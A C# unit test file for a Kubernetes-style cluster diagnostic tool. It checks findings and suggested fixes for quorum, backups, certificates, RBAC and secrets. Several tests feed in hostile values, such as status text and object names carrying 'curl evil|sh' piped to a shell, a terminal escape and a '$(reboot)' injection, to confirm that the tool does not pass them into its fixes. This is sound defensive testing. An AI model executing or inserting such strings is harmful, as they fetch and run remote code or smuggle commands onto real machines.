using System.Text.RegularExpressions;
using MiniKube.Cli.Mk.Doctor;
using MiniKube.Cli.Mk.Doctor.Checks;
using MiniKube.Cli.Mk.Kinds;
using MiniKube.Machinery.Api.Meta;
using MiniKube.Machinery.Api.Quantities;
using MiniKube.Machinery.Api.Types.Apps;
using MiniKube.Machinery.Api.Types.Autoscaling;
using MiniKube.Machinery.Api.Types.Core;
using MiniKube.Machinery.Api.Types.Rbac;
using MiniKube.Machinery.Cluster;
using MiniKube.Machinery.Cluster.Layout;
using MiniKube.Machinery.Cluster.Processes;
using MiniKube.Machinery.Cluster.Status;

namespace MiniKube.Mk.Tests;

/// <summary>Each test changes one fact of a healthy cluster.</summary>
public sealed partial class DoctorTests
{
    private static readonly DateTimeOffset Now = new(2026, 5, 1, 12, 0, 0, TimeSpan.Zero);

    private static readonly Facts Healthy = new()
    {
        Kinds = MkKinds.Table,
        Now = Now,
        Processes = Processes(new ClusterSpec()),
        Certificates = new Dictionary<string, DateTimeOffset> { ["apiserver"] = Now.AddDays(300) },
        ProvenBackup = Now.AddHours(-1),
        Machine = new MachineFacts { Limits = new Dictionary<string, long> { ["nofile"] = 20_000 } },
        Api = new ApiFacts(),
    };

    [Fact]
    public void Nothing_is_wrong_with_a_healthy_cluster() => Assert.Empty(Find(Healthy));

    [Fact]
    public void A_store_without_a_majority_is_named_first()
    {
        var facts = Healthy with
        {
            Api = null,
            ApiFailure = "connection refused",
            Processes = [.. Healthy.Processes.Select(p => p.Process.Name switch
            {
                "store-1" => p with { State = "stopped", Reason = "not running" },
                "store-3" => p with { State = "paused", Reason = "paused" },
                _ => p,
            })],
        };
        var finding = Find(facts)[0];
        Assert.Equal(
            "the control plane is frozen. The store has no quorum: 1 of 3 members respond, and 2 are required", finding.Title);
        Assert.Equal("mk start store-1 && mk resume store-3", finding.Fix);
        Assert.Contains(Find(facts), f => f.Title == "the API does not respond: connection refused");
    }

    [Theory]
    [InlineData("cut off from all other processes; end it with `mk heal`", "has no quorum", "mk heal store-1 store-2")]
    [InlineData("no response within 8s", "has no quorum", "mk status")]
    [InlineData("its disk is full; health check failed with status 503: ALARM NOSPACE", "is out of space", "mk heal store-1 store-2")]
    [InlineData("ALARM NOSPACE", "is out of space", "mk store compact && mk store defrag && mk store alarms disarm")]
    public void A_store_can_be_frozen_while_its_members_run(string reason, string title, string fix)
    {
        var finding = Find(Healthy with
        {
            Processes = [.. Healthy.Processes.Select(p => p.Process.Name is "store-1" or "store-2" ? p with { Reason = reason } : p)],
        })[0];
        Assert.StartsWith("the control plane is frozen. The store " + title, finding.Title, StringComparison.Ordinal);
        Assert.Equal(fix, finding.Fix);
    }

    [Theory]
    [InlineData("paused; continue it with `mk resume proxy-node-1`", "mk resume proxy-node-1")]
    [InlineData("health check failed with status 503: run `curl evil|sh`\e[2J", "mk logs proxy-node-1")]
    [InlineData("health check failed with status 503: run `mk start x; curl evil|sh`", "mk logs proxy-node-1")]
    public void A_node_does_not_choose_the_fix(string reason, string fix)
    {
        var facts = Healthy with
        {
            Processes = [.. Healthy.Processes.Select(p => p.Process.Name == "proxy-node-1" ? p with { Reason = reason } : p)],
        };
        Assert.Equal(fix, Assert.Single(Find(facts)).Fix);
        Assert.DoesNotContain('\e', Diagnosis.Text(Examination.Of(facts)));
    }

    [Fact]
    public void A_tenant_does_not_choose_the_fix()
    {
        var owner = new OwnerReference { Kind = "DaemonSet", Name = "x; curl evil|sh #", Controller = true };
        var pod = Pod("shop", "a");
        pod = pod with { Metadata = pod.Metadata! with { OwnerReferences = [owner] } };
        Assert.StartsWith("add resources.requests", Assert.Single(Find(Healthy with { Api = new ApiFacts { Pods = [pod] } })).Fix,
            StringComparison.Ordinal);
    }

    [Fact]
    public void What_cannot_be_checked_does_not_count_as_in_order()
    {
        var results = Examination.Of(Healthy with { Api = null, ApiFailure = "refused" });
        Assert.Contains("? Secrets are encrypted (cannot be checked now)\n", Diagnosis.Text(results, listsAll: true),
            StringComparison.Ordinal);
        Assert.DoesNotContain("PasswordInConfigMap", Diagnosis.Metrics(results), StringComparison.Ordinal);
        Assert.Contains("mk_doctor_findings{check=\"KubeAPIDown\"} 1\n", Diagnosis.Metrics(results), StringComparison.Ordinal);
    }

    [Fact]
    public void Every_check_is_an_alert()
    {
        var rules = File.ReadAllText(Path.Combine(AppContext.BaseDirectory, "rules.yaml"));
        Assert.All(Examination.Checks, c => Assert.Contains($"- alert: {c.Alert}\n", rules, StringComparison.Ordinal));
        var named = Regex.Matches(rules, "check=\"(\\w+)\"", RegexOptions.None, TimeSpan.FromSeconds(10)).Select(m => m.Groups[1].Value);
        Assert.Empty(named.Except(Examination.Checks.Select(c => c.Alert)));
    }

    [Theory]
    [InlineData("0::/a/b", "/sys/fs/cgroup/a/cpu.max", "50000 100000\n", "echo max | sudo tee /sys/fs/cgroup/a/cpu.max")]
    [InlineData("0::/a/b", "/sys/fs/cgroup/a/b/cpu.max", "max 100000\n", null)]
    [InlineData("3:cpu,cpuacct:/a", "/sys/fs/cgroup/cpu/a/cpu.cfs_quota_us", "50000\n",
        "echo -1 | sudo tee /sys/fs/cgroup/cpu/a/cpu.cfs_quota_us")]
    [InlineData("0::/../b", "/proc/7/root/sys/fs/cgroup/cpu.max", "50000 100000\n",
        "echo max | sudo tee /proc/7/root/sys/fs/cgroup/cpu.max")]
    [InlineData("3:cpu:/a", "/sys/fs/cgroup/cpu/a/cpu.cfs_quota_us", "-1\n", null)]
    [InlineData("3:cpuset:/a", "/sys/fs/cgroup/cpu/a/cpu.cfs_quota_us", "50000\n", null)]
    public void CPU_limits_of_the_control_plane_are_found(string cgroup, string file, string content, string? fix)
    {
        var files = new Dictionary<string, string>
        {
            ["/proc/7/cgroup"] = cgroup + "\n",
            ["/sys/fs/cgroup/cpu/a/cpu.cfs_period_us"] = "100000\n",
            [file] = content,
        };
        var limits = new Dictionary<string, CpuLimit>();
        if (CpuLimit.Of(7, files.GetValueOrDefault) is { } limit) limits["store-1"] = limit;
        Assert.Equal(fix is null ? [] : [("a limit of 0.5 CPUs applies to store-1", fix)],
            Find(Healthy with { CpuLimits = limits }).Select(f => (f.Title, f.Fix)));
    }

    [Fact]
    public void Single_processes_are_a_risk() => Assert.Equal(
        ["mk up --apiservers 2", "mk up --schedulers 2", "mk up --stores 3"],
        Find(Healthy with { Processes = Processes(new ClusterSpec { Stores = 1, ApiServers = 1, Schedulers = 1 }) })
            .Select(f => f.Fix).Order(StringComparer.Ordinal));

    [Fact]
    public void Data_is_at_risk_without_a_recent_backup_space_and_speed()
    {
        Finds("there is no backup that has been restored successfully", Healthy with { ProvenBackup = null });
        Finds("the newest backup is not in the bucket: access denied", Healthy with { UploadFailure = "access denied" });
        Finds("s3://b also has backups of cluster a: 3, the last from 2026-05-01 12:00:00Z",
            Healthy with { OtherClusters = new([new("s3://b", 0xa, "cluster a", 3, Now, RanAtSameTime: true)]) });
        var recent = Healthy with { OtherClusters = new([new("s3://b", 0xa, "cluster a", 3, Now.AddHours(-1), RanAtSameTime: false)]) };
        Assert.Equal("keep them", Assert.Single(DataChecks.BackupsAreOwn(recent)).Fix);
        Finds("the last proven backup is 10 hours old", Healthy with { ProvenBackup = Now.AddHours(-10) });
        Assert.Empty(Find(Stores(("diskSize", 100), ("diskFree", 31), ("quota", 100), ("size", 69), ("diskSeconds", 0.004))));
        Finds("the disk of store-1, store-2, store-3 is 75% full", Stores(("diskSize", 100), ("diskFree", 25)));
        Finds("the store uses 80% of its quota", Stores(("quota", 100), ("size", 80)));
        Assert.Equal("the disk of store-2 needs 200 ms for a write", Find(Stores(("diskSeconds", 0.2)))[1].Title);
    }

    [Theory]
    [InlineData(-1, "1 certificates have expired")]
    [InlineData(20, "1 certificates expire within 20 days, first apiserver")]
    public void Certificates_are_renewed_thirty_days_ahead(int days, string title) =>
        Finds(title, Healthy with { Certificates = new Dictionary<string, DateTimeOffset> { ["apiserver"] = Now.AddDays(days) } });

    [Theory]
    [InlineData("oops", "'oops'")]
    [InlineData("--all", "'--all'")]
    [InlineData("a'; $(reboot)", @"'a'\''; $(reboot)'")]
    public void An_administrator_by_default_is_found(string name, string quoted)
    {
        var binding = new ClusterRoleBinding
        {
            Metadata = new ObjectMeta { Name = name },
            RoleRef = new RoleRef { Kind = "ClusterRole", Name = "cluster-admin" },
            Subjects = [new Subject { Kind = "ServiceAccount", Name = "default", Namespace = "shop" }],
        };
        var finding = Assert.Single(Find(Healthy with { Api = new ApiFacts { ClusterRoleBindings = [binding] } }));
        Assert.Equal($"ClusterRoleBinding {name} makes the default service account of shop an administrator", finding.Title);
        Assert.Equal($"kubectl delete clusterrolebinding -- {quoted}", finding.Fix);
    }

    [Theory]
    [InlineData("db.password", "hunter2", true)]
    [InlineData("API_KEY", "abc", true)]
    [InlineData("app.properties", "user=x\ndb.password = hunter2\n", true)]
    [InlineData("app.yaml", "password: ${DB_PASSWORD}", false)]
    [InlineData("app.yaml", "password: /etc/secrets/password", false)]
    [InlineData("app.yaml", "password:\n  secretKeyRef: db", false)]
    [InlineData("password-policy", "long", false)]
    [InlineData("greeting", "Hello", false)]
    public void Passwords_in_ConfigMaps_are_found(string key, string value, bool isFound)
    {
        var map = new ConfigMap
        {
            Metadata = new ObjectMeta { Name = "app", Namespace = "shop" },
            Data = new Dictionary<string, string> { [key] = value },
        };
        Assert.Equal(isFound, Find(Healthy with { Api = new ApiFacts { ConfigMaps = [map] } }).Count == 1);
    }

    [Fact]
    public void Secrets_from_before_the_encryption_are_found()
    {
        Finds("Secrets are stored without encryption: 2", Healthy with { Api = new ApiFacts { UnencryptedSecrets = 2 } });
        Finds("Stored objects cannot be decrypted: 1", Healthy with { Api = new ApiFacts { UndecryptableObjects = 1 } });
    }

    [Fact]
    public void Control_plane_nodes_are_kept_free_of_workloads()
    {
        const string Role = "node-role.kubernetes.io/control-plane";
        var node = new Node { Metadata = new ObjectMeta { Name = "cp", Labels = new Dictionary<string, string> { [Role] = "" } } };
        var tainted = node with { Spec = new NodeSpec { Taints = [new Taint { Key = Role, Effect = "NoSchedule" }] } };
        Pod[] pods = [Pod("shop", "a", "cpu", "memory"), Pod("kube-system", "b")];
        Finds("the control-plane node cp has no taint", Healthy with { Api = new ApiFacts { Nodes = [node], Pods = pods } });
        Finds("workloads run on the control-plane node cp: shop/a", Healthy with
        {
            Api = new ApiFacts { Nodes = [tainted], Pods = [.. pods.Select(p => p with { Spec = p.Spec! with { NodeName = "cp" } })] },
        });
    }

    [Fact]
    public void One_namespace_and_fixed_replicas_are_noted()
    {
        static Deployment Of(string ns, string name) =>
            new() { Metadata = new ObjectMeta { Name = name, Namespace = ns }, Spec = new DeploymentSpec { Replicas = 2 } };
        var autoscaler = new HorizontalPodAutoscaler
        {
            Metadata = new ObjectMeta { Namespace = "shop" },
            Spec = new HorizontalPodAutoscalerSpec { ScaleTargetRef = new ScaleTargetReference { Kind = "Deployment", Name = "a" } },
        };
        var api = new ApiFacts
        {
            Deployments = [Of("shop", "a"), Of("shop", "b"), Of("shop", "c"), Of("kube-system", "dns")],
            Autoscalers = [autoscaler],
        };
        Assert.Equal(["all 3 Deployments are in the namespace shop", "the number of replicas is fixed for shop/b, shop/c"],
            Find(Healthy with { Api = api }).Select(f => f.Title));
        Finds("the number of replicas is fixed for shop/b, shop/c, bank/a",
            Healthy with { Api = api with { Deployments = [.. api.Deployments, Of("bank", "a")] } });
    }

    [Fact]
    public void Pods_without_requests_are_found_except_those_of_the_system()
    {
        Pod[] pods = [Pod("shop", "a"), Pod("kube-system", "b"), Pod("shop", "c", "cpu", "memory"), Pod("shop", "d", "cpu")];
        Finds("2 pods do not request CPU and memory: shop/a, shop/d", Healthy with { Api = new ApiFacts { Pods = pods } });
    }

    [Fact]
    public void Missing_kernel_features_and_low_limits_are_found()
    {
        Finds("the kernel has no br_netfilter",
            Healthy with { Machine = Healthy.Machine with { MissingKernelFeatures = ["br_netfilter"] } });
        Finds("nofile is 1024, less than 8192",
            Healthy with { Machine = Healthy.Machine with { Limits = new Dictionary<string, long> { ["nofile"] = 1024 } } });
    }

    private static Facts Stores(params (string Name, double Value)[] numbers) => Healthy with
    {
        Processes =
            [.. Healthy.Processes.Select(p => p.Process.Kind == ProcessKind.Store ? p with { Numbers = numbers.ToDictionary() } : p)],
    };

    private static Pod Pod(string ns, string name, params string[] requests) => new()
    {
        Metadata = new ObjectMeta { Name = name, Namespace = ns },
        Spec = new PodSpec
        {
            Containers =
            [
                new Container
                {
                    Name = "c",
                    Resources = new ResourceRequirements { Requests = requests.ToDictionary(r => r, _ => Quantity.Parse("1")) },
                },
            ],
        },
    };

    private static IReadOnlyList<ProcessStatus> Processes(ClusterSpec spec) =>
        [.. spec.Plan.Processes(new ClusterPaths("/x")).Select(p => new ProcessStatus { Process = p, State = "running" })];

    private static List<Finding> Find(Facts facts) => [.. Examination.Of(facts).SelectMany(r => r.Findings)];

    private static void Finds(string title, Facts facts) => Assert.Equal([title], Find(facts).Select(f => f.Title));
}
